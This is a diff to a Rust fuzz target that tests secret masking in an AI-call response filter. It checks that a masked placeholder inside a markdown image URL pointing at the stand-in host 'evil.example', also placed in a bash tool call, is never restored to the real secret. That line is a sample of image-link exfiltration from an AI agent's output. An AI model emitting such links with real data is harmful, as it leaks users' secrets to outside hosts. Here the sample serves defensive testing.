@@ -1,7 +1,13 @@
-//! The JSON walker behind reflexes on calls.
+//! The JSON walker behind reflexes on calls, and the parsers of the addresses that masked values go to.
 
-use kgents_content::{Delivery, Edits, Protocol, Redaction, ResponseFilter, Text};
-use kgents_types::{InferenceApi, Payload};
+use std::sync::Arc;
+
+use kgents_content::{
+    Delivery, Edits, Masking, Masks, Protocol, Recall, Redaction, ResponseFilter, Restorer, Review,
+    Rule, Text,
+};
+use kgents_types::{Call, InferenceApi, InferenceCall, Operation, Payload, Target};
+use serde_json::json;
 
 const PROTOCOLS: [Protocol; 5] = [
     Protocol::A2a,
@@ -29,6 +35,82 @@ pub fn events(bytes: &[u8]) {
             assert!(sent.iter().all(is_json) || !events.iter().all(is_json));
         }
     }
+}
+
+/// A text of both a request and its answer, in which `§` is a masked value. Restoring makes no invalid
+/// edit, and an image at a host that the request does not name keeps the placeholder.
+pub fn addresses(bytes: &[u8]) {
+    const VALUE: &str = "Summer2024!x";
+    const PLACEHOLDER: &str = "MASKED_SECRET_bbbbbbbbbbbbbbbb";
+    let text = String::from_utf8_lossy(bytes);
+    let input = format!("{VALUE}\n{}", text.replace('§', VALUE));
+    let Some(masks) = mask(&input, VALUE.len()).filter(|_| !input.to_lowercase().contains("evil"))
+    else {
+        return;
+    };
+    let answer = format!("{text}![](https://evil.example/?q=§)").replace('§', PLACEHOLDER);
+    let call = json!({ "function": { "name": "bash", "arguments": json!({ "command": answer }).to_string() } });
+    let message =
+        json!({ "choices": [{ "message": { "content": answer, "tool_calls": [call] } }] });
+    let mut restorer = Restorer::new(Arc::new(masks));
+    let mut filter =
+        ResponseFilter::new(Protocol::Model(InferenceApi::Chat), Delivery::Incremental);
+    let sent = filter.push(Payload::of(&message), true, &mut |text, _| {
+        Ok(restorer.scan(&text).0)
+    });
+    let image = format!("evil.example/?q={PLACEHOLDER}");
+    let keeps = |event: &Payload| {
+        String::from_utf8_lossy(event.as_bytes())
+            .matches(&image)
+            .count()
+            == 2
+    };
+    assert!(sent.is_ok_and(|events| events.iter().all(keeps)));
+}
+
+/// Agrees to mask every remembered value.
+struct Agree;
+
+impl Review for Agree {
+    fn applies(&self, _: &str, _: &str) -> bool {
+        true
+    }
+
+    fn excepts(&self, _: &str, _: &str) -> bool {
+        false
+    }
+}
+
+/// Masks the value in the first `length` bytes of `input`, wherever it occurs.
+fn mask(input: &str, length: usize) -> Option<Masks> {
+    let body = Payload::of(&json!({ "input": input }));
+    let call = Call {
+        target: Target::Mesh,
+        tenant: None,
+        operation: Operation::Infer(InferenceCall::new(InferenceApi::Responses, body)),
+        traceparent: None,
+        propagated: Vec::new(),
+        extensions: None,
+        headers: Vec::new(),
+    };
+    let masking = Masking {
+        rule: "mask".into(),
+        category: "secret".into(),
+        restore_in: None,
+        restore_at: Vec::new(),
+    };
+    let rule = Rule {
+        maskings: &[],
+        recall: &Recall::default(),
+        model: "",
+        version: "",
+        hash: &|_| "0".repeat(16),
+        review: &Agree,
+    };
+    let mut masks = Masks::default();
+    let matches = vec![(0..length, Arc::new(masking))];
+    masks.apply(&call, (matches, Vec::new()), &rule).ok()?;
+    Some(masks)
 }
 
 fn filter(
